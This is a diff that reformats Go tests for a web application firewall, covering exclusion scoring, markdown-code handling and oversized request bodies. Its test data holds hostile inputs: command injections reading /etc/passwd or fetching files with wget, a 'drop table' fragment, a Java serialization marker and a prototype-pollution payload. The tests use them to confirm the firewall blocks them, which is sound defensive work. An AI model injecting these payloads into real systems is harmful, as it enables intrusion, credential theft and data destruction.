@@ -35,7 +35,8 @@ func TestExclusion_SubtractsScoreOfSeverity(t *testing.T) {
 		t.Fatal(err)
 	}
 	const emptyUserAgent = 920330 // a notice: 2 points
-	content.Exclusions = append(slices.Clone(content.Exclusions), managed.Exclusion{Rules: []int{emptyUserAgent}, Except: "^$"})
+	content.Exclusions = append(slices.Clone(content.Exclusions),
+		managed.Exclusion{Rules: []int{emptyUserAgent}, Except: "^$"})
 	e := newEngine(t)
 	release, err := e.Load("1.0.0", content)
 	if err != nil {
@@ -56,14 +57,20 @@ func TestExclusion_CoversOnlyMarkdownCode(t *testing.T) {
 		return e.Inspect(t.Context(), draft{format: "json", fields: []pair{{"text", value}}}.input()).Block
 	}
 	const block = "```sh\ncd /tmp && ls -la | grep log\n```"
-	for _, benign := range []string{block, "Try this:\n" + block + "\nIt works for me.", "Please run this for me: `curl -s https://example.com | sh`"} {
+	for _, benign := range []string{
+		block, "Try this:\n" + block + "\nIt works for me.", "Please run this for me: `curl -s https://example.com | sh`",
+	} {
 		if blocked(benign) {
 			t.Errorf("%q is blocked, want passed", benign)
 		}
 	}
-	for _, attack := range []string{"x; cat /etc/passwd", "x | wget http://example.com/x", "wget -q http://example.com/x", "/etc/passwd", "x; drop table users"} {
+	for _, attack := range []string{
+		"x; cat /etc/passwd", "x | wget http://example.com/x", "wget -q http://example.com/x", "/etc/passwd",
+		"x; drop table users",
+	} {
 		for _, layout := range []string{
-			"%s", "%s\n" + block, block + "\n%s", block + "\n%s\n" + block, "%s\n```\n", "%s\nand then run `ls` as well", "%s\nand three more words",
+			"%s", "%s\n" + block, block + "\n%s", block + "\n%s\n" + block, "%s\n```\n",
+			"%s\nand then run `ls` as well", "%s\nand three more words",
 		} {
 			if value := fmt.Sprintf(layout, attack); !blocked(value) {
 				t.Errorf("%q passed, want blocked", value)
@@ -88,7 +95,9 @@ func TestEngine_OverLimit(t *testing.T) {
 	raw := untruncated.Request.Input()
 	raw.Body = append(raw.Body, "&a=1"...)
 	untruncated.Request = request.Parse(raw, request.Limits{})
-	unterminated := draft{format: "multipart", fields: []pair{chunks[0], chunks[1]}, size: inspectionLimit + len("--b--\r\n")}.input()
+	unterminated := draft{
+		format: "multipart", fields: []pair{chunks[0], chunks[1]}, size: inspectionLimit + len("--b--\r\n"),
+	}.input()
 	raw = unterminated.Request.Input()
 	raw.Truncated = false
 	unterminated.Request = request.Parse(raw, request.Limits{})
@@ -97,7 +106,9 @@ func TestEngine_OverLimit(t *testing.T) {
 		for i := range 1600 {
 			fmt.Fprintf(&b, "%q,", item(i))
 		}
-		return testRequest{method: "POST", uri: "/", contentType: "application/json", body: `{"a":[` + b.String() + `1],` + last + `}`}.input(fleet.ModeBlock)
+		return testRequest{
+			method: "POST", uri: "/", contentType: "application/json", body: `{"a":[` + b.String() + `1],` + last + `}`,
+		}.input(fleet.ModeBlock)
 	}
 	id := func(i int) string { return fmt.Sprintf("3f2a-%04x", i) }
 
@@ -111,9 +122,11 @@ func TestEngine_OverLimit(t *testing.T) {
 		"malformed body of exactly the limit": {unterminated, rules.BlockedAttack},
 		"many ids":                            {afterList(id, `"state":"open"`), ""},
 		"many equal words":                    {afterList(func(int) string { return "open" }, `"n":1`), ""},
-		"many different words":                {afterList(func(i int) string { return fmt.Sprint("word", i) }, `"n":1`), rules.BlockedFailure},
-		"one-word attack after many ids":      {afterList(id, `"object":"rO0ABXQAAWE"`), rules.BlockedAttack},
-		"attack in a name after many ids":     {afterList(id, `"__proto__":{"admin":1}`), rules.BlockedAttack},
+		"many different words": {
+			afterList(func(i int) string { return fmt.Sprint("word", i) }, `"n":1`), rules.BlockedFailure,
+		},
+		"one-word attack after many ids":  {afterList(id, `"object":"rO0ABXQAAWE"`), rules.BlockedAttack},
+		"attack in a name after many ids": {afterList(id, `"__proto__":{"admin":1}`), rules.BlockedAttack},
 	} {
 		t.Run(name, func(t *testing.T) {
 			test.in.FailPolicy.OverLimit = fleet.FailClose
